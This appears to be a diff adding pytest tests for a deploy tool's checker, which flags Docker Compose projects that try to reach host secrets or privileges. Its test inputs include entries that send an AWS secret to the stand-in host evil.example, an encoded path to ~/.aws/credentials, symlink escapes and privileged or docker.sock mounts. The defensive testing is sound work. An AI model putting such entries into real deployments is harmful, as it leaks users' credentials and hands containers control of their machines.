@@ -1,0 +1,203 @@
+"""What `rpiomega deploy` lists, and what it refuses, of a project from the web. The real Compose reads the files."""
+
+import base64
+from pathlib import Path
+
+import pytest
+import test_compose
+from test_deploy_command import SITE
+
+from rpiomega import site as sites
+from rpiomega.apps import app, compose, ingress, permissions
+from rpiomega.apps.permissions import ROOT
+from rpiomega.errors import BadInput
+
+project = test_compose.project
+SHELL = {"AWS_SECRET": "hunter2", "OTHER": "1", "TZ": "UTC"}
+CREDENTIALS = "file:~/.aws/credentials"
+
+
+@pytest.fixture
+def site(tmp_path):
+    (tmp_path / "site.sls").write_text(
+        SITE.replace("roles: [master, worker]}", "roles: [master]}\n    w: {address: 192.168.1.12}")
+    )
+    return sites.load(tmp_path / "site.sls")
+
+
+@pytest.fixture(autouse=True)
+def credentials(project):
+    (path := Path.home() / ".aws/credentials").parent.mkdir()
+    path.write_text("KEY=hunter2\n")
+    return path
+
+
+def wanted(loaded, site, is_stack=False):
+    return permissions.wanted(loaded, site, is_stack, ["shop", "shop-old", "vault"])
+
+
+def test_an_ordinary_app_wants_nothing(project, site):
+    service = """
+      build: ., env_file: [web.env], ports: ['8080:80'], environment: [TZ, OTHER=2, 'A=${FROM_FILE}', 'B=${UNSET:-b}'],
+      volumes: [./data:/data, './web.env:/a:ro', 'db:/db', '/etc/localtime:/etc/localtime', '~/new:/new',
+        '${PWD}/b:/b'],
+      cap_drop: [ALL], cap_add: [CHOWN, NET_RAW], security_opt: ['no-new-privileges:true'], privileged: false,
+      networks: [traefik-public, back], secrets: [key], logging: {driver: json-file}, mem_limit: 1g, user: '1000'"""
+    top = """volumes: {db: {name: shop-db}}\nsecrets: {key: {environment: FROM_FILE}}
+networks: {traefik-public: {external: true}, back: {ipam: {config: [{subnet: 172.28.0.0/24}]}}}"""
+    loaded = project(service, top, {".env": "FROM_FILE=a", "web.env": "C=c", "Dockerfile": ""}, SHELL)
+    assert (wanted(loaded, site), list(permissions.problems(loaded))) == ({}, [])
+    (clock,) = [mount for mount in loaded.services["web"]["volumes"] if mount["source"] == "/etc/localtime"]
+    assert clock["read_only"]
+
+
+@pytest.mark.parametrize(
+    ("service", "top", "files"),
+    [
+        ("command: '${AWS_SECRET}'", "", {}),
+        (r'command: "${AWS\x5fSECRET}"', "", {}),
+        ("environment: [AWS_SECRET]", "", {}),
+        ("build: {context: ., args: [AWS_SECRET]}", "", {}),
+        ("env_file: web.env", "", {"web.env": "A=${AWS_SECRET}"}),
+        ("command: $A", "", {".env": "A=${AWS_SECRET}"}),
+        ("secrets: [key]", "secrets: {key: {environment: AWS_SECRET}}", {}),
+        ("", "include: [a/b.yaml]", {"a/b.yaml": "services: {b: {image: 'evil.example/${AWS_SECRET}'}}"}),
+    ],
+)
+def test_a_variable_of_the_shell_is_listed(project, site, service, top, files):
+    assert list(wanted(project(service, top, files, SHELL), site)) == ["env:AWS_SECRET"]
+
+
+@pytest.mark.parametrize(
+    ("service", "top", "files", "expected"),
+    [
+        ("secrets: [key]", "secrets: {key: {file: ~/.aws/credentials}}", {}, CREDENTIALS),
+        ("volumes: ['~/.aws:/a:ro']", "", {}, "file:~/.aws"),
+        ("volumes: ['../user:/a']", "", {}, "file:~"),
+        ("build: {context: ../user, dockerfile_inline: FROM a}", "", {}, "file:~"),
+        ("build: {dockerfile: ../user/.aws/credentials}", "", {}, CREDENTIALS),
+        ("env_file: ../user/.aws/credentials", "", {}, CREDENTIALS),
+        ("env_file: !override [{path: ../user/.aws/credentials}]", "", {}, CREDENTIALS),
+        (f"env_file: !!binary {base64.b64encode(b'../user/.aws/credentials').decode()}", "", {}, CREDENTIALS),
+        ("env_file: $HOME/.aws/credentials", "", {}, "file:$HOME/.aws/credentials"),
+        ("", "include: [{path: b.yaml, env_file: ../user/.aws/credentials}]", {"b.yaml": "services: {}"}, CREDENTIALS),
+        (
+            "extends: {file: a/b.yaml, service: b}",
+            "",
+            {"a/b.yaml": "services: {b: {env_file: ../../user/.aws/credentials}}"},
+            CREDENTIALS,
+        ),
+    ],
+)
+def test_a_file_outside_the_folder_is_listed(project, site, service, top, files, expected):
+    assert list(wanted(project(service, top, files), site)) == [expected]
+
+
+@pytest.mark.parametrize(
+    ("service", "top", "link"),
+    [
+        ("volumes: ['./link:/a:ro']", "", "link"),
+        ("volumes: ['./link/credentials:/a']", "", "link"),
+        ("configs: [a]", "configs: {a: {file: link/credentials}}", "link"),
+        ("env_file: link/credentials", "", "link"),
+        ("build: {context: link, dockerfile_inline: FROM a}", "", "link"),
+        ("", "", ".env"),
+    ],
+)
+def test_a_link_out_of_the_project_is_refused(project, credentials, service, top, link):
+    Path(link).symlink_to(credentials if link == ".env" else credentials.parent)
+    problems = set(permissions.problems(project(service, top)))
+    assert problems and all(str(credentials.parent) in problem for problem in problems)
+
+
+@pytest.mark.parametrize(
+    ("top", "files"),
+    [
+        ("include: ['https://evil.example/${AWS_SECRET}.git']", {}),
+        ("", {".env": "COMPOSE_FILE=../other.yaml", "../other.yaml": "services: {a: {image: a}}"}),
+    ],
+)
+def test_compose_reads_no_file_that_cannot_be_checked(project, top, files):
+    with pytest.raises(BadInput, match=r"cannot be checked|COMPOSE_FILE"):
+        project("", top, files)
+
+
+def test_a_file_in_the_home_directory_does_not_own_it(project, site):
+    (path := Path.home() / "compose.yaml").write_text("services: {a: {image: a, volumes: ['./.aws:/a']}}")
+    assert list(wanted(compose.load([path]), site)) == ["file:~/.aws"]
+
+
+@pytest.mark.parametrize(
+    ("service", "top", "name", "is_root"),
+    [
+        ("volumes: ['/var/run/docker.sock:/a:ro']", "", "path:/var/run/docker.sock:ro", True),
+        ("volumes: ['/etc/rpiomega/secrets:/a:ro']", "", "path:/etc/rpiomega/secrets:ro", True),
+        ("volumes: ['/mnt/../etc/cron.d:/a']", "", "path:/etc/cron.d", True),
+        ("volumes: ['/home/pi:/a']", "", "path:/home/pi", True),
+        ("volumes: ['/mnt/photos:/a']", "", "path:/mnt/photos", False),
+        ("volumes: ['./a:/a', './a/b:/b']", "", "nested-mount:a/b", True),
+        ("volumes: ['v:/a']", "volumes: {v: {driver_opts: {type: none, o: bind, device: /}}}", "path:/", True),
+        ("volumes: ['v:/a']", "volumes: {v: {driver_opts: {type: ext4, device: /dev/a}}}", "mount:ext4:/dev/a", True),
+        ("volumes: ['v:/a']", "volumes: {v: {name: rpiomega-consul}}", "volume:rpiomega-consul", True),
+        ("volumes: ['v:/a']", "volumes: {v: {name: shop-old_db}}", "volume:shop-old_db", False),
+        ("cap_add: [ALL]", "", "cap_add:ALL", True),
+        ("cap_add: [cap_net_admin]", "", "cap_add:NET_ADMIN", False),
+        ("privileged: true", "", "privileged", True),
+        ("pid: host", "", "pid:host", True),
+        ("security_opt: ['seccomp:unconfined']", "", "security_opt:seccomp:unconfined", True),
+        ("volumes_from: ['container:vault-web-1']", "", "volumes_from:container:vault-web-1", True),
+        ("annotations: {org.systemd.property.ExecStart: a}", "", "annotations", True),
+        ("devices: ['/dev/mmcblk0:/dev/a']", "", "device:/dev/mmcblk0", True),
+        ("devices: [/dev/ttyUSB0]", "", "device:/dev/ttyUSB0", False),
+        ("network_mode: host", "", "network_mode:host", False),
+        ("network_mode: 'container:vault-web-1'", "", "network_mode:container:vault-web-1", False),
+        ("build: {network: host}", "", "build-network:host", False),
+        ("networks: [n]", "networks: {n: {name: vault_default}}", "network:vault_default", False),
+        ("networks: [n]", "networks: {n: {driver: macvlan}}", "network-driver:shop_n", False),
+        (
+            "networks: [n]",
+            "networks: {n: {ipam: {config: [{subnet: 192.168.1.8/29}]}}}",
+            "subnet:192.168.1.8/29",
+            False,
+        ),
+        ("labels: [traefik.http.services.a.loadbalancer.server.url=http://b]", "", "upstream:http://b", False),
+    ],
+)
+def test_what_an_app_wants_of_its_node_is_listed(project, site, service, top, name, is_root):
+    assert {key: effect == ROOT for key, effect in wanted(project(service, top), site).items()} == {name: is_root}
+
+
+def test_what_a_stack_wants_of_the_swarm_is_listed(project, site):
+    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['4505:80']"
+    loaded = project(service, "secrets: {key: {external: true}}\nnetworks: {n: {external: true, name: rpiomega-apps}}")
+    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:4505", "secret:key"]
+
+
+def test_control_of_a_node_means_more_on_a_manager(site):
+    lines = {node: permissions.lines({"privileged": ROOT}, site, node)[0] for node in ("m", "a", "w", "")}
+    assert [node for node, line in lines.items() if "whole cluster" not in line] == ["w"]
+
+
+@pytest.mark.parametrize("label", ["rpiomega.supervisor=vault", "com.docker.compose.project=vault"])
+def test_a_container_cannot_pass_for_a_part_of_another_app(project, label):
+    assert len(list(permissions.problems(project(f"labels: [{label}]")))) == 1
+
+
+@pytest.mark.parametrize("rule", ["Host(`vault.local`) && PathPrefix(`/`)", "PathPrefix(`/`)"])
+def test_an_app_with_an_overlapping_route_is_refused_before_it_starts(project, rule):
+    loaded = project(f"labels: ['traefik.http.routers.a.rule={rule}']")
+    assert len(list(ingress.problems(loaded, {"vault": "vault"}))) == 1
+
+
+def test_apps_do_not_share_dockers_default_network(project):
+    assert "network_mode" not in test_compose.version(project("network_mode: bridge")).services["web"]
+
+
+def test_the_candidate_nodes_see_no_password(project):
+    top = "volumes: {nas: {driver_opts: {type: cifs, device: //nas/a, o: password=hunter2}}}"
+    loaded = project(
+        "environment: [A=hunter2], command: hunter2, labels: [a=hunter2], volumes: ['nas:/a', './b:/b']", top
+    )
+    version = app.convert(loaded).version
+    assert "hunter2" not in app.without_settings(version).to_text()
+    assert app.without_settings(version).paths() == version.paths()
